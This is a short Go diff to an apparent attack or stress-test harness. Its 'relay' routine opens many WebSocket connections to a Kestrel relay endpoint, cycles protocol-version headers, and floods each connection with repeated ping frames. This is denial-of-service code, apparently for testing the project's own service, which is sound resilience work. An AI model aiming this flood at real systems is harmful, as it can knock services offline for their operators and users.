@@ -81,11 +81,11 @@ func attacks() map[string]func() {
 		"relay": func() {
 			var network api.Network
 			must(call(urls()[0], api.MethodNetwork, "{}", &network))
-			headers := fmt.Sprintf("Sec-WebSocket-Protocol: kestrel.relay.5\r\nKestrel-Chain: %s\r\nKestrel-Link: ", network.ChainID)
+			headers := fmt.Sprintf("Kestrel-Chain: %s\r\n", network.ChainID)
 			pings := frame(bytes.Repeat([]byte{2, 1, 1}, 1000))
 			pings[0] = 0x82
 			crowd(host, callers, func(c net.Conn, i int) {
-				upgrade(c, "/relay", fmt.Sprint(headers, i, "\r\n"))
+				upgrade(c, "/relay", fmt.Sprintf("%sKestrel-Link: %d\r\nSec-WebSocket-Protocol: kestrel.relay.%d\r\n", headers, i, i%15)) // One of these versions is right.
 				go drain(c)
 				repeat(1e9, pings)(c, i)
 			})
